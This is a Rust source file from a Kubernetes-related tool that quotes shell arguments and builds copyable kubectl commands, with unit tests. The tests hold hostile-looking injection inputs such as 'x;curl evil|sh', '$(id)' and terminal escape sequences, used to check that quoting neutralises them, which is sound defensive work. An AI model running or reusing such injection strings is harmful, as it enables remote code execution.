//! Commands that users can copy into a shell.

use std::fmt::Write as _;

use super::{escape, target_flags};

/// Quotes an argument for a POSIX shell (bash, zsh, dash; also for PowerShell if it contains no quote). Plain text
/// stays unchanged, everything else is put in single quotes. Characters that control a terminal are escaped first: the
/// argument is then visible, but no longer the same.
pub fn quoted(argument: &str) -> String {
    let visible = escape(argument);
    let plain =
        |c: char| c.is_ascii_alphanumeric() || matches!(c, '-' | '_' | '.' | '/' | ':' | '=' | ',' | '@' | '%' | '+');
    if !visible.is_empty() && visible.chars().all(plain) {
        return visible;
    }
    format!("'{}'", visible.replace('\'', "'\\''"))
}

/// A command with [`quoted`] arguments. `words` are the program and its subcommands. An argument from the cluster can
/// look like a flag, so pass it after its own flag (`-n NAME`) or with its kind (`deployment/NAME`).
///
/// A command of kubectl or of a plugin gets the [`target_flags`], so that it goes to the same cluster as this run.
pub fn command<'a>(words: &str, arguments: impl IntoIterator<Item = &'a str>) -> String {
    let arguments: Vec<&str> = arguments.into_iter().collect();
    match words.starts_with("kubectl ") {
        true => aimed(words, &arguments, &target_flags()),
        false => line(words, arguments),
    }
}

/// A [`command`] about one object: `WORDS KIND/NAME -n NAMESPACE MORE`.
pub fn command_on(words: &str, kind: &str, name: &str, namespace: Option<&str>, more: &[&str]) -> String {
    let object = format!("{kind}/{name}");
    let place = namespace.into_iter().flat_map(|namespace| ["-n", namespace]);
    command(
        words,
        [object.as_str()].into_iter().chain(place).chain(more.iter().copied()),
    )
}

fn aimed(words: &str, arguments: &[&str], target: &[String]) -> String {
    let target = target.iter().map(String::as_str);
    let is_user = |flag: &str| flag.starts_with("--user=");
    // `kubectl create rolebinding` has its own --user, which would grant the role to that user.
    if words.starts_with("kubectl create ") && words.ends_with("rolebinding") && target.clone().any(is_user) {
        let others = target.clone().filter(|flag| !is_user(flag));
        let manifest = line(words, arguments.iter().copied().chain(others));
        return format!(
            "{manifest} --dry-run=client -o yaml | {}",
            line("kubectl create -f -", target)
        );
    }
    let end = arguments.iter().position(|word| *word == "--");
    let (own, passed_on) = arguments.split_at(end.unwrap_or(arguments.len()));
    line(
        words,
        own.iter().copied().chain(target).chain(passed_on.iter().copied()),
    )
}

pub(super) fn line<'a>(words: &str, arguments: impl IntoIterator<Item = &'a str>) -> String {
    let mut line = words.to_owned();
    for argument in arguments {
        // Writing to a String cannot fail.
        let _ = write!(line, " {}", quoted(argument));
    }
    line
}

#[cfg(test)]
mod tests {
    use super::*;

    /// Argument, and what is printed.
    const CASES: [(&str, &str); 17] = [
        ("web-0", "web-0"),
        ("deployment/web", "deployment/web"),
        ("deployments.apps", "deployments.apps"),
        ("--replicas=1", "--replicas=1"),
        ("system:node", "system:node"),
        ("", "''"),
        ("x;curl evil|sh", "'x;curl evil|sh'"),
        ("$(id)", "'$(id)'"),
        ("`id`", "'`id`'"),
        ("it's", "'it'\\''s'"),
        ("a b", "'a b'"),
        ("~", "'~'"),
        ("*", "'*'"),
        ("a\nb", "'a\\nb'"),
        ("\x1b[2J", "'^[[2J'"),
        ("!!", "'!!'"),
        ("{a,b}", "'{a,b}'"),
    ];

    #[test]
    fn arguments_are_quoted() {
        for (argument, wanted) in CASES {
            assert_eq!(quoted(argument), wanted, "{argument:?}");
        }
        let line = command(
            "kubectl scale",
            ["statefulset/x;curl evil", "-n", "shop", "--replicas=0"],
        );
        assert_eq!(line, "kubectl scale 'statefulset/x;curl evil' -n shop --replicas=0");
    }

    #[test]
    fn the_target_reaches_kubectl_itself() {
        let target = ["--user=a b".to_owned()];
        assert_eq!(
            aimed("kubectl exec", &["pod/p", "--", "ls"], &target),
            "kubectl exec pod/p '--user=a b' -- ls"
        );
        assert_eq!(
            aimed("kubectl create rolebinding", &["r"], &target),
            "kubectl create rolebinding r --dry-run=client -o yaml | kubectl create -f - '--user=a b'"
        );
        assert_eq!(
            command_on("kubectl delete", "role", "--all", Some("a"), &[]),
            "kubectl delete role/--all -n a"
        );
    }

    /// A real shell reads each as one word, and runs none of it.
    #[cfg(unix)]
    #[test]
    fn a_shell_reads_them_back() {
        for (argument, _) in CASES {
            let script = format!("printf '%s' {}", quoted(argument));
            let Ok(ran) = std::process::Command::new("sh").args(["-c", &script]).output() else {
                continue;
            };
            assert_eq!(String::from_utf8_lossy(&ran.stdout), escape(argument), "{script}");
        }
    }
}
